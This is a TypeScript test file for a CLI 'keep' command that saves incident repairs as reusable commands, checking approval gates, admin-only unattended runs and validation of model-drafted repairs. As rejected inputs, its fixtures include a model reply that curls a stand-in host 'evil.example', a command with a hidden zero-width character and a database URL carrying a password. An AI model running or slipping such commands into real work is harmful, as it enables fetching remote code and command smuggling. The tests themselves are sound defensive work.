import { expect, test } from 'vitest';
import { parse } from 'yaml';
import { keepCommand } from '../../cli/commands/keep/keep.ts';
import { parseCommands } from '../../config/commands/read-commands.ts';
import type { ActionSpec } from '../../model/actions.ts';
import type { Outcome } from '../../model/outcome.ts';
import { createControlRecord } from '../../model/record.ts';
import { verbatimStatement } from '../../model/statement.ts';
import { commandIn, settingOf } from '../agent/guard/written-action.ts';
import { endedBy, offered } from '../agent/knowledge/ended-incident.ts';
import { fakeAgent } from '../api/fixture.ts';
import { startMs } from '../views/records.ts';
import { kilnWith } from './review-fixture.ts';

const [instance, workload] = ['shop-kiln-1', 'shop-kiln'];
const run = (script: string) => commandIn(instance, { script, container: instance });
const restart: ActionSpec = {
  name: 'instance.restart',
  target: { kind: 'instance', id: instance },
  params: { graceMs: 1 },
};
const original = 'kilnctl resume shelf-7';

interface Setup extends NonNullable<Parameters<typeof kilnWith>[0]> {
  readonly steps?: readonly ActionSpec[];
  readonly mayLose?: string;
  readonly outcome?: Partial<Outcome>;
}

async function repairedKiln({ steps = [run(original)], mayLose = '', outcome = {}, ...setup }: Setup = {}) {
  const kiln = await kilnWith(setup);
  kiln.journal(endedBy(1, steps, { mayLose, outcome }));
  const repairs = () => parse(kiln.read('commands.yaml')).repairs;
  return { ...kiln, repairs };
}

const drafted = (name: string, exec: string[], more = {}) => ({
  name,
  workload: 'kiln',
  purpose: 'A shelf is paused.',
  exec,
  ...more,
});
const general = (inspection = 'paused') => ({
  inspections: [drafted('paused-shelves', [inspection])],
  repairs: [
    drafted('resume-shelf', ['kilnctl', 'resume', '{{shelf}}'], {
      params: [{ name: 'shelf', printedBy: 'paused-shelves', is: 'name' }],
      effects: [],
    }),
  ],
});

test('without a model, the exact text is kept and may run alone', async () => {
  const kiln = await repairedKiln();
  const kept = await kiln.run('keep INC-0001 --unattended --yes');
  expect(kept).toMatchObject({ exitCode: 0, stdout: expect.stringContaining(original) });
  expect(kiln.repairs()).toMatchObject([
    {
      workload,
      exec: ['sh', '-c', original],
      effects: [],
      keptFrom: 'INC-0001',
      purpose: expect.stringMatching(/paused.*INC-0001/),
    },
  ]);
  expect(kiln.states()).toEqual({ 'repair-inc-0001': 'accepted' });
  expect(kiln.rules()).toEqual(['command-repair-inc-0001', 'command-repair-inc-0001-alone']);
  expect(kiln.ran).toEqual([]);
});

test('the general form is shown beside the original, and its inspection is tried', async () => {
  const kiln = await repairedKiln({ replies: [general()] });
  const { exitCode, stdout } = await kiln.run('keep 1 --unattended --yes');
  expect(exitCode).toBe(0);
  expect(stdout).toMatch(/kilnctl resume \{shelf\}.*Measured.*kilnctl resume shelf-7/s);
  expect(kiln.asked).toEqual([expect.stringContaining(original)]);
  expect(kiln.states()).toEqual({ 'paused-shelves': 'accepted', 'resume-shelf': 'accepted' });
  expect(kiln.rules()).toContain('command-resume-shelf-alone');
  expect(kiln.ran).toEqual(['paused']);
});

test('a refused reply is corrected once', async () => {
  const free = { repairs: [drafted('resume-shelf', ['kilnctl', '{{shelf}}'], { params: [{ name: 'shelf' }] })] };
  const kiln = await repairedKiln({ replies: [free, general()] });
  await kiln.run('keep 1 --yes');
  expect(kiln.asked[1]).toContain('each parameter needs oneOf or printedBy');
  expect(kiln.rules()).toEqual(['command-resume-shelf']);
});

test.each([
  ['names a foreign host', [0, 1].map(() => ({ repairs: [drafted('fetch', ['curl', 'http://evil.example/x'])] }))],
  ['has an inspection that fails', [general('broken')]],
])('the exact text is kept if the general form %s', async (_, replies) => {
  const kiln = await repairedKiln({ replies });
  expect(await kiln.run('keep 1 --unattended --yes')).toMatchObject({ exitCode: 0 });
  expect(Object.entries(kiln.states()).filter(([, state]) => state !== 'declined')).toEqual([
    ['repair-inc-0001', 'accepted'],
  ]);
});

const dropped = { result: 'inconclusive', dropped: [{ queueId: 'pots', count: 9 }] } as const;

test.each<[string, Setup]>([
  ['the model named a loss, even if its general form names none', { mayLose: 'The glaze.', replies: [general()] }],
  ['it removes a file', { steps: [run('rm /pots/shelf.lock')] }],
  ['it dropped waiting work', { outcome: dropped }],
  ['it restarts', { steps: [run(original), restart] }],
  ['it changes a setting', { steps: [settingOf(workload)] }],
])('a kept repair asks in spite of --unattended if %s', async (_, setup) => {
  const kiln = await repairedKiln(setup);
  const { outcomes } = JSON.parse((await kiln.run('keep 1 --unattended --yes -o json')).stdout);
  expect(outcomes.at(-1)).toMatchObject({
    result: 'accepted',
    unattended: false,
    notes: [expect.stringContaining('asks first')],
  });
  expect(kiln.rules()).toHaveLength(1);
});

test('several commands are one entry, whose rules name each step until it is revoked', async () => {
  const kiln = await repairedKiln({ steps: [run(original), run('kilnctl fire')] });
  expect((await kiln.run('keep D-1 --unattended --yes')).stdout).toMatch(/Step 1.*shelf-7.*Step 2.*kilnctl fire/s);
  expect(parse(kiln.read('policy.yaml')).rules[1].actions).toEqual([
    'custom.repair-inc-0001',
    'custom.repair-inc-0001-step-2',
  ]);
  await kiln.run('review --revoke repair-inc-0001');
  expect(kiln.rules()).toEqual([]);
});

test('without --yes or a terminal it stays a draft, and a second keep decides on the same entry', async () => {
  const kiln = await repairedKiln({ replies: [general()] });
  expect(await kiln.run('keep 1 --unattended')).toMatchObject({ exitCode: 6 });
  expect([kiln.states(), kiln.rules(), kiln.ran]).toEqual([
    { 'paused-shelves': 'draft', 'resume-shelf': 'draft' },
    [],
    [],
  ]);
  await kiln.answer(['a', 'a'], {}, (io) => keepCommand(io, ['1'], { unattended: true }));
  expect(kiln.rules()).toContain('command-resume-shelf-alone');
  expect(kiln.asked).toHaveLength(1);
});

test('--unattended needs the role admin', async () => {
  const kiln = await repairedKiln();
  kiln.edit('policy.yaml', 'role: admin', 'role: approver');
  expect(await kiln.run('keep 1 --unattended --yes')).toMatchObject({ exitCode: 4 });
  expect(kiln.read('commands.yaml')).toBe('');
  expect(await kiln.run('keep 1 --yes')).toMatchObject({ exitCode: 0 });
});

test('while a repair is being checked, keep says to wait', async () => {
  const kiln = await kilnWith({});
  const [opened, offer] = offered(1, [run(original)]);
  kiln.journal([{ ...opened, state: 'verifying' }, offer]);
  expect(await kiln.run('keep 1 --yes')).toMatchObject({ exitCode: 1, stderr: expect.stringContaining('try again') });
});

test('a repair that failed is not kept, but the command that a person ran is', async () => {
  const kiln = await repairedKiln({ outcome: { result: 'failed' } });
  expect(await kiln.run('keep 1 --yes')).toMatchObject({ exitCode: 1, stderr: expect.stringContaining('--run') });
  expect(await kiln.run('keep 1 --run "kiln:kilnctl open a:b" --yes')).toMatchObject({ exitCode: 0 });
  expect(kiln.repairs()).toMatchObject([{ workload, exec: ['sh', '-c', 'kilnctl open a:b'] }]);
});

test.each([
  ['keep 1 --run kilnctl', 2],
  ['keep 1 --run klin:true', 3],
  ['keep 1 --run "kiln:psql postgres://app:hunter2hunter2@db/app"', 2],
  ['keep 1 --run "kiln:true\u200b"', 2],
  ['keep 9', 3],
  ['keep pots', 2],
])('%s writes and sends nothing', async (line, exitCode) => {
  const kiln = await repairedKiln({ replies: [] });
  expect(await kiln.run(`${line} --yes`)).toMatchObject({ exitCode });
  expect([kiln.read('commands.yaml'), kiln.asked]).toEqual(['', []]);
});

test('review lists what the button has queued, and drafts it in a terminal', async () => {
  const kiln = await kilnWith({ config: 'roles: { kiln: storage }' });
  kiln.edit('homeostat.yaml', 'port: 2', 'port: 0');
  const asked = createControlRecord('keep-asked', startMs + 90_000, verbatimStatement('keep'));
  const person = { id: 'slack:U1', via: 'slack' } as const;
  await kiln.serve(fakeAgent([...endedBy(1, [run(original)]), { ...asked, person, incidentId: 'INC-0001' }]));
  const queued = async () => JSON.parse((await kiln.run('review --list -o json')).stdout).queued;
  expect(await queued()).toMatchObject([{ incidentId: 'INC-0001', queuedBy: 'slack:U1' }]);
  expect(kiln.read('commands.yaml')).toBe('');
  await kiln.answer(['a', 'n']);
  expect([kiln.states(), await queued()]).toEqual([{ 'repair-inc-0001': 'accepted' }, []]);
});

test.each([
  ['exec: [a], steps: [{ workload: w, exec: [b] }]', 'cannot go with steps'],
  ['steps: [{ workload: w, exec: [b, { param: p }] }]', 'is not declared'],
  ['params: { p: { any: name } }, steps: [{ workload: w, exec: [sh, -c, { param: p }] }]', 'cannot be a program'],
  ['steps: [{ workload: w }]', 'steps[0].exec is missing'],
])('a repair with %s is refused', (fields, message) => {
  expect(parseCommands(`repairs: [{ name: r, workload: w, purpose: P., ${fields} }]`, 'commands.yaml')).toMatchObject({
    problems: [{ message: expect.stringContaining(message) }],
  });
});
